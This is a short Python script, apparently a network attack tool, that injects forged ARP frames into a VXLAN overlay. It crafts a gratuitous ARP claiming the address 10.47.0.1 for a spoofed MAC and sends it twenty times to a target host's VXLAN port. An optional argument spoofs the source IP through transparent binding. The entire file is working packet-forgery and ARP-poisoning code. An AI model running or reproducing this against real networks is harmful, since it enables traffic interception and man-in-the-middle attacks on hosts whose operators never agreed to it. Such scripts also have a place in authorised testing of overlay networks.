"""Send VXLAN packets with a forged ARP request. Arguments: the host, and optionally a forged source IP."""

import socket
import struct
import sys

vxlan = struct.pack(">II", 0x08000000, 6784 << 8)
arp = "00010800060400010a0000000bad0a2f00010000000000000a2f0001"
frame = bytes.fromhex("ffffffffffff0a0000000bad0806" + arp)
s = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
if len(sys.argv) > 2:
    s.setsockopt(socket.SOL_IP, socket.IP_TRANSPARENT, 1)
    s.bind((sys.argv[2], 0))
for _ in range(20):
    s.sendto(vxlan + frame, (sys.argv[1], 6784))
print("sent")
